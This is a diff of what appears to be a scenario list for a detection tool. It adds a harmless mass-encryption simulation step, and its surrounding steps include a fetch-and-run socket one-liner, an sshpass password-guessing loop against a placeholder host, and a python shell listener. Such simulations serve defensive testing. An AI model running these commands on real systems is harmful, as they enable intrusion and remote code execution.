@@ -96,6 +96,11 @@ open('dropped', 'wb').write(c.recv(99)); os.system('sh dropped')\"""#,
         "for word in a b c d e; do named true sshpass -p $word ssh example.invalid; done",
     ),
     step(
+        "encrypted",
+        "Many files encrypted",
+        "for i in $(seq 20); do openssl enc -aes256 -pbkdf2 -iter 1 -k x -in /dev/null -out e$i; done",
+    ),
+    step(
         "shell-after-connection",
         "Shell after a connection",
         r#"isolated "python3 -c \"import socket, subprocess; s = socket.create_server(('10.9.0.1', 80))
